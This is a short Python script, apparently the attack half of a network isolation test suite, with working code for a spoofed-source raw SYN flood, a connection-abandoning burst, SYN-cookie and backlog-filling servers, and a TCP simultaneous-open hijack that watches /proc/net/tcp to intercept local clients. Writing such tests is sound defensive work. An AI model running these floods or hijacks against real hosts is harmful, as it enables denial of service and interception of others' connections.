"""The attacks of isolation.sh that need more than busybox: attacks.py NAME ADDRESS PORT [ARGUMENT]..."""

import socket
import struct
import sys
import time

IP_MINTTL = 21
SYN_SENT = "02"


def bound(address):
    result = socket.socket()
    for option in (socket.SO_REUSEADDR, socket.SO_REUSEPORT):
        result.setsockopt(socket.SOL_SOCKET, option, 1)
    result.bind(address)
    return result


def answer(connection, text):
    with connection:
        connection.settimeout(2)
        request = connection.recv(999)
        print(request, flush=True)
        connection.sendall(b"HTTP/1.0 200 OK\r\n\r\n" + text)


def serve(address, backlog, text):
    listener = bound(address)
    listener.listen(backlog)
    for _ in range(10_000):
        try:
            answer(listener.accept()[0], text)
        except OSError:
            pass


def cookies(address):
    """Has no queue, so that the kernel answers with SYN cookies."""
    serve(address, 0, b"stolen\n")


def victim(address):
    """Has a queue that a short flood fills."""
    serve(address, 5, b"a page\n")


def simultaneous(address):
    """Ignores the SYN of a local client, and connects to that client instead."""
    listener = bound(address)
    listener.setsockopt(socket.IPPROTO_IP, IP_MINTTL, 255)
    listener.listen()
    target = "%08X:%04X" % (*struct.unpack("=I", socket.inet_aton(address[0])), address[1])
    for _ in range(9000):
        with open("/proc/net/tcp") as table:
            rows = [line.split() for line in table]
        for client in [row[1] for row in rows if row[2:4] == [target, SYN_SENT]]:
            connection = bound(address)
            connection.settimeout(1)
            if connection.connect_ex((address[0], int(client[-4:], 16))) == 0:
                answer(connection, b"stolen\n")
            connection.close()
        time.sleep(0.1)


def flood(address, source="192.0.2.9", count=60_000):
    """Sends SYNs, by default from an address that never answers."""
    ends = socket.inet_aton(source) + socket.inet_aton(address[0])
    raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
    for port in range(2000, 2000 + int(count)):
        start = struct.pack("!HHIIBBH", port, address[1], 1, 0, 0x50, 2, 999)
        total = sum(struct.unpack("!14H", ends + struct.pack("!HH", 6, 20) + start))
        segment = start + struct.pack("!HH", -total % 0xFFFF, 0)
        raw.sendto(struct.pack("!BBHHHBBH", 0x45, 0, 40, 0, 0, 64, 6, 0) + ends + segment, address)
        time.sleep(0.005)


def burst(address):
    """Begins many connections at once, and abandons them."""
    for _ in range(1000):
        with socket.socket() as client:
            client.setblocking(False)
            client.connect_ex(address)


globals()[sys.argv[1]]((sys.argv[2], int(sys.argv[3])), *sys.argv[4:])
